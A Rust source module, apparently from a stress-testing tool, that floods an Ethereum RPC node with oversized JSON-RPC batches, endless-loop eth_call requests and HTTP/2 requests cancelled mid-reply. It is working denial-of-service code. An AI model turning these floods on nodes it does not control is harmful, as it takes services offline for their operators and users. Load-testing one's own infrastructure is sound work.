//! Floods of requests that cost the first rpc node far more to answer than they cost to send.

use std::time::Duration;

use alloy_primitives::{Bytes, hex};
use futures::{StreamExt, future::join_all, stream};
use http::{Request, header::CONTENT_TYPE};
use hyper_util::rt::{TokioExecutor, TokioIo};
use serde_json::{Value, json};
use tokio::{net::TcpStream, time::sleep};

use super::{ENDLESS_LOOP, Flooder};

const BATCH_CALLS: u64 = 10_000;
const HEAVY_CALLS: u32 = 2_000;
const HTTP2_CONNECTIONS: usize = 4;
/// Code that reverts with 2 MiB, which is 4 MB of JSON.
const LARGE_REVERT: [u8; 6] = hex!("622000005ffd");
const PAUSE: Duration = Duration::from_millis(100);

fn run_code(id: u32, code: &[u8]) -> Value {
    let params = json!([{ "input": Bytes::copy_from_slice(code) }, "latest"]);
    json!({"jsonrpc": "2.0", "id": id, "method": "eth_call", "params": params})
}

impl Flooder<'_> {
    pub(super) async fn post_large_batches(&self) {
        let batch = (0..BATCH_CALLS).map(|index| self.call(index, index, 0)).collect();
        self.keep_posting(batch, self.per_s.div_ceil(5)).await;
    }

    pub(super) async fn post_heavy_calls(&self) {
        let batch = (0..HEAVY_CALLS).map(|id| run_code(id, &ENDLESS_LOOP)).collect();
        self.keep_posting(batch, self.per_s.div_ceil(500)).await;
    }

    /// Each of `connections` posts the batch again as soon as it is answered.
    async fn keep_posting(&self, batch: Value, connections: u32) {
        let body = bytes::Bytes::from(batch.to_string());
        let post = async || {
            let request =
                self.api.http.post(self.api.rpc.url(0)).header(CONTENT_TYPE, "application/json");
            self.count("posted");
            let mut reply = request.body(body.clone()).send().await?.error_for_status()?;
            while reply.chunk().await?.is_some() {}
            Ok::<_, reqwest::Error>(())
        };
        let keep = async |_| loop {
            self.count(if post().await.is_ok() { "answered" } else { "turned away" });
            sleep(PAUSE).await;
        };
        stream::iter(0..connections).for_each_concurrent(None, keep).await;
    }

    pub(super) async fn cancel_replies(&self) {
        let keep = async |()| loop {
            let _ = self.cancel_on_one_connection().await;
            self.count("a connection ended");
            sleep(PAUSE).await;
        };
        join_all([(); HTTP2_CONNECTIONS].map(keep)).await;
    }

    async fn cancel_on_one_connection(&self) -> anyhow::Result<()> {
        let stream = TokioIo::new(TcpStream::connect(self.targets()[0]).await?);
        let mut http2 = hyper::client::conn::http2::Builder::new(TokioExecutor::new());
        let (mut sender, connection) =
            http2.initial_stream_window_size(1 << 10).handshake(stream).await?;
        let cancel = async {
            loop {
                let request =
                    Request::post(self.api.rpc.url(0)).header(CONTENT_TYPE, "application/json");
                let request = request.body(run_code(0, &LARGE_REVERT).to_string())?;
                drop(sender.send_request(request).await?);
                self.count("cancelled");
                sleep(PAUSE).await;
            }
        };
        tokio::select! {
            ended = connection => Ok(ended?),
            failed = cancel => failed,
        }
    }
}
